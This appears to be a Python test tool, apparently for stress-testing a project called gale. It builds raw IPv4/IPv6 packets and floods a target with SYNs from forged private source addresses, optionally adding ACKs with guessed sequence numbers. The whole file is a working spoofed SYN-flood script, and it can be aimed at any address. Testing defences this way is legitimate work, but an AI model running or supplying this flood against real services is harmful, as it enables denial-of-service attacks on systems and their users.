"""Sends a flood of SYNs from forged addresses, and ACKs with guessed numbers. It imports nothing from gale."""

import argparse
import ipaddress
import random
import socket
import struct
import sys
import time

SYN, ACK = 0x02, 0x10
HEADER = struct.Struct("!HHIIBBHHH")


def ones_complement_sum(data: bytes) -> int:
    total: int = sum(struct.unpack(f"!{len(data) // 2}H", data))
    total = (total & 0xFFFF) + (total >> 16)
    return (total & 0xFFFF) + (total >> 16)


class Forger:
    """A Forger builds complete IP packets to one destination.

    Each SYN comes from a random address in 10.128.0.0/9 or fdff::/16.
    """

    def __init__(self, address: str, port: int, seed: int) -> None:
        self.version = ipaddress.ip_address(address).version
        self._to = ipaddress.ip_address(address).packed
        self._port = port
        self._rng = random.Random(seed)

    def source(self) -> tuple[bytes, int]:
        bits, size = self._rng.getrandbits(23), 4 if self.version == 4 else 16
        start = b"\x0a" if size == 4 else b"\xfd\xff" + self._rng.randbytes(11)
        return start + (0x800000 | bits).to_bytes(3, "big"), self._rng.randrange(1024, 65536)

    def segment(self, source: bytes, port: int, flags: int) -> bytes:
        guess = self._rng.getrandbits(32) if flags == ACK else 0
        sequence = self._rng.getrandbits(32)
        words = [port, self._port, sequence, guess, 0x50, flags, 64240, 0, 0]
        pseudo = source + self._to + struct.pack("!HH", socket.IPPROTO_TCP, HEADER.size)
        words[7] = 0xFFFF - ones_complement_sum(pseudo + HEADER.pack(*words))
        return self._ip(source) + HEADER.pack(*words)

    def _ip(self, source: bytes) -> bytes:
        if self.version == 4:  # The kernel fills in the checksum.
            length = 20 + HEADER.size
            return struct.pack("!BBHHHBBH", 0x45, 0, length, 0, 0x4000, 64, socket.IPPROTO_TCP, 0) + source + self._to
        return struct.pack("!IHBB", 6 << 28, HEADER.size, socket.IPPROTO_TCP, 64) + source + self._to


def main() -> None:
    parser = argparse.ArgumentParser(description="flood a service with connections that nobody means")
    parser.add_argument("--at", required=True)
    parser.add_argument("--count", type=int, required=True)
    parser.add_argument("--acks", type=float, default=0.0)
    parser.add_argument("--seed", type=int, default=1)
    options = parser.parse_args()
    host, _, port = options.at.rpartition(":")
    forger = Forger(host.strip("[]"), int(port), options.seed)
    family = socket.AF_INET if forger.version == 4 else socket.AF_INET6
    with socket.socket(family, socket.SOCK_RAW, socket.IPPROTO_RAW) as sock:
        sock.connect((host.strip("[]"), 0))
        began_s = time.monotonic()
        for number in range(options.count):
            source, source_port = forger.source()
            sock.send(forger.segment(source, source_port, SYN))
            if number % 100 < 100 * options.acks:
                sock.send(forger.segment(source, source_port, ACK))
        sys.stdout.write(f"{options.count / (time.monotonic() - began_s):.0f}\n")


if __name__ == "__main__":
    main()
